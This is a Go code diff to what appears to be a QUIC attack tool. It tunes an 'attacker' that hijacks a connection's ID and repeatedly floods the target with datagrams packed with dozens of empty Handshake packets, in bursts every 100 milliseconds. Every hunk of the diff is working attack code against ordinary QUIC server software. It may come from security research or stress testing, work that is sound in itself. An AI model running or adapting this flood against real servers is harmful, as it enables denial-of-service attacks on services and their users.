@@ -40,7 +40,7 @@ type tappedConn struct {
 	delay  time.Duration
 	late   chan func()
 	muted  atomic.Bool
-	connID atomic.Pointer[[4]byte]
+	connID atomic.Pointer[[connIDBytes]byte]
 
 	quic    *quic.Conn
 	stream  *quic.Stream
@@ -59,7 +59,7 @@ func (c *tappedConn) WriteTo(p []byte, to net.Addr) (int, error) {
 		return len(p), nil
 	}
 	if p[0]&0x80 == 0 {
-		c.connID.Store(new([4]byte(p[1:])))
+		c.connID.Store(new([connIDBytes]byte(p[1:])))
 	}
 	if c.delay == 0 {
 		return c.PacketConn.WriteTo(p, to)
@@ -107,7 +107,8 @@ func (a *attacker) dialTapped(addr string, delay time.Duration) *tappedConn {
 func (c *tappedConn) dial(config *tls.Config) (err error) {
 	config = config.Clone()
 	config.KeyLogWriter, c.number = c, 1<<20
-	c.quic, err = (&quic.Transport{Conn: c}).Dial(context.Background(), c.remote, config, &quic.Config{
+	transport := &quic.Transport{Conn: c, ConnectionIDLength: connIDBytes}
+	c.quic, err = transport.Dial(context.Background(), c.remote, config, &quic.Config{
 		KeepAlivePeriod: time.Second, InitialStreamReceiveWindow: 64 << 20, InitialConnectionReceiveWindow: 64 << 20,
 	})
 	if err != nil {
@@ -237,7 +238,7 @@ func (c *tappedConn) readProbes(expired *atomic.Uint64) {
 	}
 }
 
-// coalescePackets sends datagrams with 120 empty Handshake packets each.
+// coalescePackets sends datagrams with 90 empty Handshake packets each.
 func (a *attacker) coalescePackets(addr string) {
 	c := a.dialTapped(addr, 0)
 	if c == nil {
@@ -245,7 +246,7 @@ func (a *attacker) coalescePackets(addr string) {
 	}
 	defer c.Close()
 	for time.Sleep(time.Second); c.quic.Context().Err() == nil; time.Sleep(100 * time.Millisecond) {
-		datagram := bytes.Repeat(append(append([]byte{0xe0, 0, 0, 0, 1, 4}, c.connID.Load()[:]...), 0, 0), 120)
+		datagram := bytes.Repeat(append(append([]byte{0xe0, 0, 0, 0, 1, connIDBytes}, c.connID.Load()[:]...), 0, 0), 90)
 		for range 40 {
 			c.PacketConn.WriteTo(datagram, c.remote)
 			a.applied.Add(1)
